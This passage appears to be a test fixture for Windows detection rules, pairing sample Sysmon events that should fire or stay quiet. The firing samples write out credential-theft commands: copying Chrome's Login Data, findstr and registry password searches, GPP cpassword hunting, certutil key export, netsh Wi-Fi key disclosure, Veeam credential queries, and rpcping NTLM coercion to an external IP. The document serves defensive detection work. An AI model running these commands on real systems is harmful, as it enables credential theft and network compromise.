       CommandLine: '"C:\Windows\system32\cmdkey.exe" /generic:TERMSRV/srv1 /user:EXAMPLE\ann
         /pass:secret'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmdkey.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: cmdkey /list}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmdkey.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmdkey /delete:srv1'}
- rule: Windows Credential Manager or Vault accessed
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\vaultcmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'vaultcmd /listcreds:"Windows Credentials"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rundll32.exe keymgr.dll,KRShowKeyMgr'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'rundll32.exe shell32.dll,Control_RunDLL'}
- rule: Browser credential store accessed from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c copy "C:\Users\ann\AppData\Local\Google\Chrome\User Data\Default\Login
         Data" C:\Temp\a'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\esentutl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'esentutl.exe /y /vss
         C:\Users\ann\AppData\Local\Microsoft\Windows\WebCache\WebCacheV01.dat /d C:\a'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c copy "C:\Users\ann\AppData\Local\Google\Chrome\User Data\Default\Login
         Data" C:\Temp\a # usmt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\Public\chrome.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c copy "C:\Users\ann\AppData\Local\Google\Chrome\User Data\Default\Login
         Data" C:\Temp\a'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\Public\opera.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c copy "C:\Users\ann\AppData\Local\Google\Chrome\User Data\Default\Login Data" C:\Temp\a'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'chrome.exe --user-data-dir="C:\Users\ann\AppData\Local\Google\Chrome\User
         Data"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\petar\AppData\Local\Google\Chrome\Application\chrome.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'chrome.exe "--user-data-dir=C:\Users\petar\AppData\Local\Google\Chrome\User Data"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c del /q C:\Users\ann\AppData\Roaming\Microsoft\Windows\Cookies\old.txt'}
- rule: Browser credential store copied
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\system32\cmd.exe', TargetFilename: 'C:\Temp\Login Data'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', TargetFilename: 'C:\Users\Public\Profiles\Login Data'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 11, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       TargetFilename: 'C:\Users\ann\AppData\Local\Google\Chrome\User Data\Default\Login Data'}
- rule: Browser started with remote debugging
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'chrome.exe --remote-debugging-port=9222 --user-data-dir=C:\a'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       ParentImage: 'C:\Program Files\nodejs\node.exe',
       CommandLine: 'chrome.exe --headless --remote-debugging-port=0'}
- rule: File search for passwords on Windows
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\findstr.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'findstr /si password *.txt *.ini'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\t\trufflehog.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'trufflehog.exe  filesystem . --json'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\findstr.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'findstr /si password *.txt *.ini # gitlab-runner'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\findstr.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: findstr /i error app.log}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\gitleaks.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'gitleaks protect --staged'}
- rule: Group Policy Preferences password search
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\findstr.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'findstr  /S cpassword \\dc1.example\sysvol\*.xml'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\findstr.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'findstr /S version \\dc1.example\sysvol\*.ini'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'D:\setup.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'setup.exe /Q /SQLSVCPASSWORD=Example1'}
- rule: Registry search for passwords
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg  query HKLM /f password /t REG_SZ /s'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg query "HKCU\Software\SimonTatham\PuTTY\Sessions"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg query HKLM\Software\App'}
- rule: Private key or certificate search or export
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'certutil  -p secret -exportPFX root 1c61 c:\cert.pfx'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c dir /s /b *.ppk *.pem *.pfx'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'certutil  -p secret -exportPFX root 1c61 c:\cert.pfx # importpfx'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\certutil.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: certutil -f -importpfx a.pfx}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c copy a:\ann.pub C:\Users\ann\.ssh\authorized_keys'}
- rule: Wi-Fi password disclosure with netsh
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\netsh.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'netsh wlan show profile name=office key=clear'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\netsh.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: netsh wlan show interfaces}
- rule: Packet capture on Windows
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\netsh.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'netsh trace start capture=yes filemode=append tracefile=C:\a.etl'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\pktmon.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: pktmon.exe start --etw}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\netsh.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: netsh interface ip show config}
- rule: IIS, Veeam, LAPS or service account passwords extracted
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\inetsrv\appcmd.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'appcmd.exe list apppool /text:processmodel.password'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\sqlcmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'sqlcmd -S . -Q "SELECT * FROM [VeeamBackup].[dbo].[Credentials]"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\inetsrv\appcmd.exe',
       ParentImage: 'C:\Users\Public\inetsrv\a.exe',
       CommandLine: 'appcmd.exe list apppool /text:processmodel.password'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\inetsrv\appcmd.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: appcmd.exe list site}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\inetsrv\appcmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'appcmd set apppool Shop /processModel.idleTimeout:00:00:00'}
- rule: NTLM coercion or relay command executed
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rpcping.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: rpcping -s 203.0.113.9 -e 9997 -a privacy -u NTLM}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rpcping.exe', ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: 'rpcping -s 203.0.113.9 -e 9997 -a privacy -u NTLM davclnt.dll'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: 'rundll32.exe C:\Windows\system32\davclnt.dll,DavSetCookie files.example
         http://files.example/a'}
- rule: WebDAV connection to a suspicious external server
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: 'rundll32.exe C:\windows\system32\davclnt.dll,DavSetCookie 203.0.113.9@80
         http://203.0.113.9/a.lnk'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: 'rundll32.exe C:\windows\system32\davclnt.dll,DavSetCookie 203.0.113.9@80
         http://203.0.113.9/a.lnk//10.0'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: 'rundll32.exe C:\windows\system32\davclnt.dll,DavSetCookie
         example.sharepoint.com@SSL https://10.1.1.1/a'}
- rule: Raw disk access by a suspicious process
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 9, Computer: ws1.example,
       Image: 'C:\Users\ann\a.exe', Device: '\Device\HarddiskVolume2'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 9, Computer: ws1.example,
       Image: 'C:\Users\Public\Windows Defender\a.exe', Device: '\Device\HarddiskVolume2'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 9, Computer: ws1.example,
       Image: 'C:\Program Files\PowerShell\7\pwsh.exe', Device: '\Device\HarddiskVolume2'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 9, Computer: ws1.example,
       Image: 'C:\Windows\System32\svchost.exe', Device: '\Device\HarddiskVolume2'}
